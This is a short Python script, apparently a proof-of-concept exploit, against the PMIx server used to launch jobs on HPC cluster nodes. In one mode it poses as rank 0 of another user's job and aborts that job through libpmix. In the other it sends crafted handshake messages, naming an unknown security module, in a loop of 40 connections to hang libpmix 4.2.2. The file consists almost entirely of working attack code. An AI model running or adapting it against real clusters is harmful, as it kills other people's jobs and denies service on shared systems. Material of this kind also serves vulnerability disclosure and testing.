"""Speaks to the node's PMIx server as no MPI would.

`abort NAME` calls itself rank 0 of another job, and aborts that job. `greet` sends greetings that
name an unknown security module, which hang libpmix 4.2.2.
"""

import ctypes
import os
import socket
import struct
import sys

if sys.argv[1] == "abort":
    os.environ.update(PMIX_NAMESPACE=sys.argv[2], PMIX_RANK="0")
    pmix, me = ctypes.CDLL("libpmix.so.2"), ctypes.create_string_buffer(1024)
    print("calling", flush=True)
    if pmix.PMIx_Init(me, None, ctypes.c_size_t(0)) == 0:
        pmix.PMIx_Abort(42, b"", None, ctypes.c_size_t(0))
    os._exit(0)

host, port = os.environ["PMIX_SERVER_URI4"].split("tcp4://")[1].split(":")
body = b"absent\0" + struct.pack(">I", 8) + struct.pack("<II", os.getuid(), os.getgid()) + b"\0"
body += os.environ["PMIX_NAMESPACE"].encode() + b"\0" + bytes(4) + b"4.2.2\0v41\0\1hash\0"
print("greeting", flush=True)
try:
    for _ in range(40):
        server = socket.create_connection((host, int(port)), 2)
        server.sendall(struct.pack("<iIQ", -1, 2**32 - 1, len(body)) + body)
        server.recv(99)
except OSError:
    pass
